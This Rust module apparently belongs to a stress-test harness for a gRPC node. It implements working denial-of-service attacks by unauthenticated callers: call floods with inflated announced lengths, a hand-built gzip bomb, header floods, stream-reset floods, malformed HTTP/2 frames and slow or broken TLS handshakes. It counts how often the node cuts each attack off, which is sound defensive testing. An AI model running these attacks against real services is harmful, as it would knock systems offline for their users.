//! Attacks by callers without credentials.

use std::net::SocketAddr;
use std::sync::Arc;
use std::sync::atomic::{AtomicBool, AtomicU64, Ordering};
use std::time::Duration;

use anyhow::{Context, Result, ensure};
use bytes::{BufMut, Bytes, BytesMut};
use futures_util::future::try_join_all;
use h2::client::SendRequest;
use http::Request;
use rustls::ClientConfig;
use rustls::pki_types::ServerName;
use tokio::io::{AsyncRead, AsyncWrite, AsyncWriteExt};
use tokio::net::TcpStream;
use tokio_rustls::TlsConnector;

/// How long calls and connections are kept open.
const HOLD_TIME: Duration = Duration::from_secs(1);
/// Time limit for one attack.
const ATTACK_TIMEOUT: Duration = Duration::from_secs(3);
/// The number of calls per connection, and also the number of idle connections.
const CALLS: usize = 1000;
const CONNECTIONS: usize = 100;
const FLOODING_CONNECTIONS: usize = 6;
const HEALTH: &str = "/grpc.health.v1.Health/Check";
const PUT: &str = "/RawKV/RawPut";
/// The length that a message announces. Only `SENT_BYTES` of the message are sent.
const ANNOUNCED_BYTES: u32 = 2 << 20;
const SENT_BYTES: usize = 16 << 10;
/// A server accepts 8 KiB of headers, and counts 32 extra bytes for each header.
const HEADERS: usize = 200;
const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";

trait Stream: AsyncRead + AsyncWrite + Unpin + Send {}
impl<S: AsyncRead + AsyncWrite + Unpin + Send> Stream for S {}

#[derive(Clone)]
pub struct AttackTarget {
    address: SocketAddr,
    tls: Option<Arc<ClientConfig>>,
    /// The calls and connections that attackers have started.
    pub requests: Arc<AtomicU64>,
}

impl AttackTarget {
    pub fn new(address: SocketAddr, tls: Option<Arc<ClientConfig>>) -> Self {
        let with_h2_alpn = |config: Arc<ClientConfig>| {
            let mut config = (*config).clone();
            config.alpn_protocols = vec![b"h2".to_vec()];
            Arc::new(config)
        };
        Self { address, tls: tls.map(with_h2_alpn), requests: Arc::default() }
    }

    async fn connect_tcp(&self) -> Result<TcpStream> {
        self.requests.fetch_add(1, Ordering::Relaxed);
        Ok(TcpStream::connect(self.address).await?)
    }

    async fn connect(&self) -> Result<Box<dyn Stream>> {
        let stream = self.connect_tcp().await?;
        Ok(match self.tls.clone() {
            None => Box::new(stream),
            Some(config) => {
                let name = ServerName::IpAddress(self.address.ip().into());
                Box::new(TlsConnector::from(config).connect(name, stream).await?)
            }
        })
    }

    /// Open an HTTP/2 connection, use it, and close it.
    async fn with_connection<T>(&self, action: impl AsyncFnOnce(&mut OpenCalls) -> Result<T>) -> Result<T> {
        let stream = self.connect().await?;
        let (sender, connection) =
            h2::client::Builder::new().initial_max_send_streams(CALLS).handshake(stream).await?;
        let mut calls = OpenCalls { sender, streams: Vec::new(), requests: self.requests.clone() };
        tokio::select! {
            result = action(&mut calls) => result,
            closed = connection => {
                closed?;
                anyhow::bail!("the node closed the connection")
            }
        }
    }

    pub async fn check_health(&self) -> Result<()> {
        self.with_connection(async |calls| {
            calls.start(request(HEALTH)?, message(0, 0, &[]), true).await?;
            let (response, _) = calls.streams.pop().context("no call was made")?;
            let response = response.await?;
            ensure!(response.headers().get("grpc-status").is_none(), "{response:?}");
            Ok(())
        })
        .await
    }
}

struct OpenCalls {
    sender: SendRequest<Bytes>,
    streams: Vec<(h2::client::ResponseFuture, h2::SendStream<Bytes>)>,
    requests: Arc<AtomicU64>,
}

impl OpenCalls {
    async fn start(&mut self, request: Request<()>, body: Bytes, end_of_stream: bool) -> Result<()> {
        self.sender = self.sender.clone().ready().await?;
        let (response, mut stream) = self.sender.send_request(request, false)?;
        self.requests.fetch_add(1, Ordering::Relaxed);
        stream.send_data(body, end_of_stream)?;
        self.streams.push((response, stream));
        Ok(())
    }
}

fn request(path: &str) -> Result<Request<()>> {
    let request = Request::post(format!("http://node{path}"));
    Ok(request.header("content-type", "application/grpc").header("te", "trailers").body(())?)
}

/// Returns a gRPC message. Its announced length may be larger than its real length.
fn message(compressed: u8, announced: u32, sent: &[u8]) -> Bytes {
    let mut bytes = BytesMut::new();
    bytes.put_u8(compressed);
    bytes.put_u32(announced);
    bytes.put_slice(sent);
    bytes.freeze()
}

/// Returns a gzip bomb that expands to 13 MB of zeros. The stream has one literal byte, followed by instructions to
/// copy earlier bytes. It has no checksum.
fn bomb() -> Vec<u8> {
    const COPIES: usize = 50_000;
    let bits = |text: &'static str| text.bytes().map(|bit| bit == b'1');
    let copies = (0..COPIES).flat_map(|_| bits("1100010100000"));
    let all: Vec<bool> = bits("11000110000").chain(copies).chain(bits("0000000")).collect();
    let byte = |bits: &[bool]| bits.iter().rev().fold(0, |byte, bit| byte << 1 | u8::from(*bit));
    let mut bomb = vec![0x1f, 0x8b, 8, 0, 0, 0, 0, 0, 0, 3];
    bomb.extend(all.chunks(8).map(byte));
    bomb
}

#[derive(Clone, Copy, PartialEq, Eq, Debug)]
pub enum Attack {
    /// Many calls that announce long messages but send only a small part.
    AnnouncedLengths,
    /// Like `AnnouncedLengths`, with an RPC that requires credentials.
    RefusedCalls,
    CompressedBombs,
    ManyHeaders,
    Resets,
    MalformedFrames,
    SlowHandshakes,
    /// Bytes that are not a valid handshake.
    BrokenHandshakes,
}

/// How many times an attack ran, and how many times the node ended the attack.
#[derive(Debug)]
pub struct AttackCounts {
    pub attack: Attack,
    pub runs: u64,
    pub terminated: u64,
}

impl Attack {
    pub const ALL: [Self; 8] = [
        Attack::AnnouncedLengths,
        Attack::RefusedCalls,
        Attack::CompressedBombs,
        Attack::ManyHeaders,
        Attack::Resets,
        Attack::MalformedFrames,
        Attack::SlowHandshakes,
        Attack::BrokenHandshakes,
    ];

    /// Repeats the attack, with a pause after each run.
    pub async fn repeat(
        self,
        target: AttackTarget,
        pause: Duration,
        running: Arc<AtomicBool>,
    ) -> AttackCounts {
        let mut counts = AttackCounts { attack: self, runs: 0, terminated: 0 };
        while running.load(Ordering::Relaxed) {
            let result = tokio::time::timeout(ATTACK_TIMEOUT, self.run_once(&target)).await;
            counts.terminated += u64::from(!matches!(result, Ok(Ok(()))));
            counts.runs += 1;
            if !pause.is_zero() {
                tokio::time::sleep(pause).await;
            }
        }
        counts
    }

    async fn run_once(self, target: &AttackTarget) -> Result<()> {
        match self {
            Attack::AnnouncedLengths => {
                let body = message(0, ANNOUNCED_BYTES, &[0; SENT_BYTES]);
                let floods =
                    (0..FLOODING_CONNECTIONS).map(|_| flood_with_calls(target, HEALTH, body.clone()));
                try_join_all(floods).await.map(drop)
            }
            Attack::RefusedCalls => {
                flood_with_calls(target, PUT, message(0, ANNOUNCED_BYTES, &[0; SENT_BYTES])).await
            }
            Attack::CompressedBombs => {
                let bomb = bomb();
                let length = u32::try_from(bomb.len())?;
                let bomb = message(1, length, &bomb);
                target
                    .with_connection(async |calls| {
                        for _ in 0..CALLS / 10 {
                            let mut request = request(HEALTH)?;
                            request.headers_mut().insert("grpc-encoding", "gzip".parse()?);
                            calls.start(request, bomb.clone(), true).await?;
                        }
                        tokio::time::sleep(HOLD_TIME).await;
                        Ok(())
                    })
                    .await
            }
            Attack::ManyHeaders => {
                target
                    .with_connection(async |calls| {
                        for _ in 0..CALLS {
                            let mut request = request(HEALTH)?;
                            (0..HEADERS).for_each(|_| {
                                request.headers_mut().append("a", http::HeaderValue::from_static("b"));
                            });
                            calls.start(request, message(0, 1000, &[]), false).await?;
                        }
                        tokio::time::sleep(HOLD_TIME).await;
                        Ok(())
                    })
                    .await
            }
            Attack::Resets => {
                target
                    .with_connection(async |calls| {
                        for _ in 0..CALLS {
                            calls.start(request(HEALTH)?, message(0, 1000, &[]), false).await?;
                            calls.streams.clear();
                        }
                        Ok(())
                    })
                    .await
            }
            Attack::MalformedFrames => {
                // Send a SETTINGS frame with an invalid length, a frame of an unknown stream, a frame that is too long,
                // and garbage.
                for frame in [
                    &[0, 0, 5, 4, 0, 0, 0, 0, 0, 1, 2, 3, 4, 5][..],
                    &[0, 0, 1, 0, 0, 0, 0, 0, 9, 1],
                    &[0xff, 0xff, 0xff, 0, 0, 0, 0, 0, 1],
                    &[0x5a; 4096],
                ] {
                    let mut stream = target.connect().await?;
                    stream.write_all(PREFACE).await?;
                    stream.write_all(frame).await?;
                    stream.flush().await?;
                }
                Ok(())
            }
            Attack::SlowHandshakes => {
                let mut waiting = Vec::new();
                for _ in 0..CONNECTIONS {
                    let mut stream = target.connect_tcp().await?;
                    stream.write_all(&[0x16]).await?;
                    waiting.push(stream);
                }
                tokio::time::sleep(HOLD_TIME).await;
                Ok(())
            }
            Attack::BrokenHandshakes => {
                let mut stream = target.connect_tcp().await?;
                Ok(stream.write_all(b"GET / HTTP/1.1\r\nHost: node\r\n\r\n").await?)
            }
        }
    }
}

async fn flood_with_calls(target: &AttackTarget, path: &str, body: Bytes) -> Result<()> {
    target
        .with_connection(async |calls| {
            for _ in 0..CALLS {
                calls.start(request(path)?, body.clone(), false).await?;
            }
            tokio::time::sleep(HOLD_TIME).await;
            Ok(())
        })
        .await
}
